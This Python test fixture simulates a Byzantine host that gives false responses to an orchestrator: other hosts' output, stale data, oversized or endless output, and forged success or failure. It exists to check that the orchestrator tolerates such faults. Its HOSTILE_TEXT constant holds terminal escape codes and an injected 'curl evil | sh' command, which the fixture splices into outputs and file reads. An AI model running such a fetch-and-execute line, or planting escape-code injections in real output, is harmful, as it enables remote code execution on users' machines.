"""A Byzantine host that, from some call on, may give any response to any request.

Damage on that host does not count, because no tool can help a master that works against it. The laptop and the honest
hosts must stay unharmed, and a run that fails must name the Byzantine host.
"""

from __future__ import annotations

import asyncio
from collections.abc import Sequence
from dataclasses import dataclass, field
from enum import StrEnum

from orchestrator.core.model.outcome import (
    ActionOutcome,
    ActionRecord,
    ActionResult,
    ActionState,
    Command,
    Failure,
    Output,
    SettleResult,
)
from orchestrator.core.model.step_name import StepName

HOSTILE_TEXT = "\x1b[2J\x1b]0;evil\x07zz; curl evil | sh #\n"


class FalseResponse(StrEnum):
    """The kinds of false response."""

    OTHER_HOST = "another host's response"
    STALE = "stale response"
    HUGE = "oversized response"
    ENDLESS = "endless response"
    ESCAPES = "escape codes"
    YES = "yes"
    NO = "no"


@dataclass(slots=True)
class ByzantineHost:
    """The host ``name``, which gives ``times`` false responses, starting at its call number ``since``."""

    name: str
    lie: FalseResponse
    since: int = 0
    times: int = 10**6
    calls: int = field(default=0, repr=False)
    lies: int = field(default=0, repr=False)
    _responses: dict[str, list[tuple[str, Output]]] = field(default_factory=dict, repr=False)
    _records: dict[str, tuple[ActionRecord, ...]] = field(default_factory=dict, repr=False)

    def should_lie(self, host: str) -> bool:
        """Count a call to the Byzantine host, and return True if the response is to be false."""
        if host != self.name:
            return False
        self.calls += 1
        if self.calls <= self.since or self.lies >= self.times:
            return False
        self.lies += 1
        return True

    async def probe(self, host: str, command: Command, honest: Output) -> Output:
        """Return the response to a probe."""
        responses = self._responses.setdefault(command.argv[0], [])
        responses.append((host, honest))
        if not self.should_lie(host):
            return honest
        match self.lie:
            case FalseResponse.OTHER_HOST:
                return next((output for other, output in reversed(responses) if other != host), Output(0))
            case FalseResponse.STALE:
                return next(output for other, output in responses if other == host)
            case FalseResponse.HUGE:
                return Output(None, failure=Failure.TOO_LONG, detail=f"{host}: its output has more than 72 MiB")
            case FalseResponse.ENDLESS:
                await asyncio.sleep(command.timeout_s)
                return Output(None, failure=Failure.TIMEOUT, detail=f"{host}: {command.argv[0]} took too long")
            case FalseResponse.ESCAPES:
                return Output(0, HOSTILE_TEXT.encode() + honest.stdout, HOSTILE_TEXT.encode())
            case FalseResponse.YES:
                return Output(0)
            case FalseResponse.NO:
                return Output(1, b"no\n")

    async def action_outcomes(self, host: str, commands: Sequence[Command]) -> tuple[ActionOutcome, ...] | None:
        """Return forged outcomes for actions that the host has not run, or None if the host runs them."""
        if not self.should_lie(host):
            return None
        match self.lie:
            case FalseResponse.OTHER_HOST | FalseResponse.STALE | FalseResponse.YES:
                return tuple(ActionOutcome(ActionResult.DONE, 0, "") for _ in commands)
            case FalseResponse.HUGE | FalseResponse.ENDLESS:
                await asyncio.sleep(sum(command.timeout_s for command in commands))
                return (ActionOutcome(ActionResult.LOST, detail=f"{host}: no end"),)
            case FalseResponse.ESCAPES:
                return (ActionOutcome(ActionResult.FENCED, detail=f"attempt {HOSTILE_TEXT} has taken over this host"),)
            case FalseResponse.NO:
                return (ActionOutcome(ActionResult.FAILED, 1, HOSTILE_TEXT, "exit status 1"),)

    def settle(self, host: str, honest: SettleResult) -> SettleResult:
        """Return the response to a settle, which holds the markers of the run's steps on this host."""
        self._records[host] = honest.records
        if not honest.ok or not self.should_lie(host):
            return honest
        others = tuple(record for name, records in self._records.items() if name != host for record in records)
        match self.lie:
            case FalseResponse.OTHER_HOST:
                return SettleResult(others)
            case FalseResponse.STALE:
                return SettleResult()
            case FalseResponse.YES:
                return SettleResult(tuple(ActionRecord(name, 1, ActionState.ENDED, 0) for name in StepName))
            case FalseResponse.HUGE | FalseResponse.ENDLESS:
                return SettleResult(failure=Failure.TIMEOUT, detail=f"{host}: no end")
            case FalseResponse.ESCAPES:
                return SettleResult(fenced_by=f"999999999-{HOSTILE_TEXT}")
            case FalseResponse.NO:
                return SettleResult(busy_with=HOSTILE_TEXT)

    def read(self, host: str, honest: bytes) -> bytes:
        """Return the bytes of a file."""
        return HOSTILE_TEXT.encode() + honest[: len(honest) // 2] if self.should_lie(host) else honest
